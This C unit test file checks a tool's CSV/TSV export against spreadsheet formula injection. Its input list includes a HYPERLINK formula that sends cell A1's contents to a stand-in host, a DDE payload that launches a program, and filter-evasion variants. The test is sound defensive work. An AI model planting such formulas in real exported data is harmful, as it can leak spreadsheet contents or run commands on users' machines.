/* SPDX-License-Identifier: Apache-2.0 */
/* test_cell_text.c – text of runs is no formula in a spreadsheet, numbers stay numbers,
 * and winnow reads back what it wrote. */
#include "tests/lib/test.h"

#include "cli/io/output.h"
#include "core/table/table.h"

static const char *const formulas[] = {
    "=HYPERLINK(\"http://page.example/?\"&A1)",
    "=1+1",
    "+1+1",
    "-1+1",
    "-",
    "-1.5 degrees",
    "@SUM(A1)",
    "\t=1",
    "\tx",
    "\r=1",
    " =1",
    "\"=1",
    "\"=1\"",
    "'=1",
    "''=1",
    "'-1.5",
    "' =1",
    "\x01=1",
    "\xef\xbc\x9dSUM(A1)",
    "=cmd|' /C calc'!A0",
};

static const char *const others[] = {
    "-1.5", "+1e-3", "1e5", "-.5",      "-7",    "-1e999", "-inf",     "",   "a=1",
    "'",    "it's",  "''",  "'quoted'", "\"x\"", "a-b",    "\xc3\xa9", " x", "1-2",
};

static void test_marks(void **state)
{
    UNUSED(state);
    for (size_t i = 0; i < ARRAY_LEN(formulas); i++) {
        assert_true(cell_text_needs_mark(str_from(formulas[i])));
    }
    for (size_t i = 0; i < ARRAY_LEN(others); i++) {
        struct str text = str_from(others[i]);
        assert_false(cell_text_needs_mark(text));
        assert_int_equal(cell_text_unmark(text).len, text.len);
    }
}

/* A row with the text as value and as name of a member. */
static json_t *row_of(const char *text)
{
    json_t *row = json_object();
    json_put_str(row, "text", text);
    json_put_str(row, text[0] != '\0' ? text : "empty", "-5");
    return row;
}

static void expect_back(const char *text)
{
    AUTO_JSON json_t *rows = json_array();
    AUTO_CSV_TABLE struct csv_table back = { .rows = NULL };
    AUTO_STRBUF struct strbuf out = STRBUF_INIT(10000);
    struct err err = { 0 };
    json_push(rows, row_of(text));
    output_rows(rows, NULL, 0, OUTPUT_CSV, 0, &out);
    assert_ok(csv_parse(strbuf_str(&out), NULL, '\0', &back, &err), &err);
    assert_true(json_equal(rows, back.rows));
}

static void test_reads_back(void **state)
{
    UNUSED(state);
    for (size_t i = 0; i < ARRAY_LEN(formulas); i++) {
        expect_back(formulas[i]);
    }
    expect_back("it's");
    expect_back("'quoted'");
    expect_back("a=1");
}

static void test_files(void **state)
{
    UNUSED(state);
    static const struct {
        enum output_format format;
        const char *expected;
    } cases[] = {
        { OUTPUT_CSV, "a,'=b,c\n'=1,-1.5,\"'=A(\"\"x\"\")\"\n" },
        { OUTPUT_TSV, "a\t'=b\tc\n'=1\t-1.5\t'=A(\"x\")\n" },
    };
    AUTO_JSON json_t *rows =
        json_pack("[{s:s, s:f, s:s}]", "a", "=1", "=b", -1.5, "c", "=A(\"x\")");
    for (size_t i = 0; i < ARRAY_LEN(cases); i++) {
        AUTO_STRBUF struct strbuf out = STRBUF_INIT(1000);
        output_rows(rows, NULL, 0, cases[i].format, 0, &out);
        assert_string_equal(strbuf_cstr(&out), cases[i].expected);
    }
}

int main(void)
{
    const struct CMUnitTest tests[] = { TEST(test_marks), TEST(test_reads_back),
                                        TEST(test_files) };
    return cmocka_run_group_tests(tests, NULL, NULL);
}
